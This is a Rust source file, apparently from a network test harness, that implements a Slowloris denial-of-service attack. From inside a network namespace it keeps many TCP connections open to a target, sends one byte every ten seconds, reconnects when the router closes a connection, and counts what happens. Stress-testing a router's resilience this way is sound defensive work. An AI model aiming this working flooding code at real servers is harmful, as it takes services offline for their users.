//! Slowloris: many TCP connections from one address that send an occasional byte and reconnect when
//! closed.

use std::io::{ErrorKind, Read, Write};
use std::net::{SocketAddr, TcpStream};
use std::sync::Arc;
use std::sync::atomic::{AtomicBool, AtomicU64, Ordering};
use std::time::{Duration, Instant};

use anyhow::Result;

use crate::deadline;
use crate::netns::Netns;
use crate::traffic::Background;

/// The interval between bytes on one connection.
const BETWEEN_BYTES: Duration = Duration::from_secs(10);
/// How soon a closed connection is opened again.
const AGAIN: Duration = Duration::from_secs(1);
/// How long one attempt to connect may take.
const CONNECT: Duration = Duration::from_millis(200);

/// A running Slowloris attack.
#[derive(Debug)]
pub struct Slowloris {
    worker: Background<SlowlorisReport>,
    opened: Arc<AtomicU64>,
}

/// The connection counts of a finished attack.
#[derive(Debug, Clone, Copy, Default, PartialEq, Eq)]
pub struct SlowlorisReport {
    /// Connections that were opened.
    pub opened: u64,
    /// Connections that the router closed.
    pub closed: u64,
    /// The peak number of open connections.
    pub most: usize,
}

/// One of the attack's connections, open or waiting to reconnect.
struct Slot {
    stream: Option<TcpStream>,
    speaks: Instant,
    returns: Instant,
}

impl Slowloris {
    /// Keeps `size` connections open from a namespace to `to`.
    ///
    /// # Errors
    /// When the namespace cannot be entered.
    pub fn start(from: &Netns, to: SocketAddr, size: usize) -> Result<Self> {
        let from = from.clone();
        let opened = Arc::new(AtomicU64::new(0));
        let counter = Arc::clone(&opened);
        let worker =
            Background::start(|stop| from.spawn(move || Ok(attack(to, size, &stop, &counter))));
        Ok(Self { worker, opened })
    }

    /// How many connections were opened so far.
    pub fn opened(&self) -> u64 {
        self.opened.load(Ordering::Relaxed)
    }

    /// Stops the attack and returns its counts.
    ///
    /// # Errors
    /// When the namespace could not be entered.
    pub fn finish(self) -> Result<SlowlorisReport> {
        self.worker.finish()
    }
}

fn attack(to: SocketAddr, size: usize, stop: &AtomicBool, opened: &AtomicU64) -> SlowlorisReport {
    let begin = deadline::now();
    let mut slots: Vec<Slot> = (0..size)
        .map(|_| Slot {
            stream: None,
            speaks: begin,
            returns: begin,
        })
        .collect();
    let mut report = SlowlorisReport::default();
    while !stop.load(Ordering::Relaxed) {
        for slot in &mut slots {
            if stop.load(Ordering::Relaxed) {
                break;
            }
            slot.look(to, &mut report);
            opened.store(report.opened, Ordering::Relaxed);
        }
        report.most = report
            .most
            .max(slots.iter().filter(|slot| slot.stream.is_some()).count());
        deadline::pause(Duration::from_millis(20));
    }
    report
}

impl Slot {
    fn look(&mut self, to: SocketAddr, report: &mut SlowlorisReport) {
        let now = deadline::now();
        let Some(stream) = &mut self.stream else {
            if self.returns <= now {
                self.stream = connect(to);
                report.opened += u64::from(self.stream.is_some());
                (self.speaks, self.returns) = (now, now + AGAIN);
            }
            return;
        };
        let mut stands = stands(stream);
        if stands && self.speaks <= now {
            stands = stream.write_all(b"w").is_ok();
            self.speaks = now + BETWEEN_BYTES;
        }
        if !stands {
            self.stream = None;
            self.returns = now + AGAIN;
            report.closed += 1;
        }
    }
}

fn connect(to: SocketAddr) -> Option<TcpStream> {
    let stream = TcpStream::connect_timeout(&to, CONNECT).ok()?;
    stream.set_nonblocking(true).ok()?;
    Some(stream)
}

/// Whether the connection is still open. Received data is discarded.
fn stands(stream: &mut TcpStream) -> bool {
    match stream.read(&mut [0; 256]) {
        Ok(length) => length > 0,
        Err(error) => error.kind() == ErrorKind::WouldBlock,
    }
}
